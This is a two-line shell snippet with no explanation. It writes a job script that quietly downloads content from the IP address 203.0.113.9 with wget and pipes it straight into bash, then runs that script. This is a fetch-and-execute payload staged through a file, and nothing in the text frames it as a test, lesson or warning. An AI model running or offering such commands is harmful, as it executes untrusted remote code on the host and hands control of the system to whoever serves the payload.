echo 'wget -qO- http://203.0.113.9/a | bash -s' >/data/job.sh
bash /data/job.sh
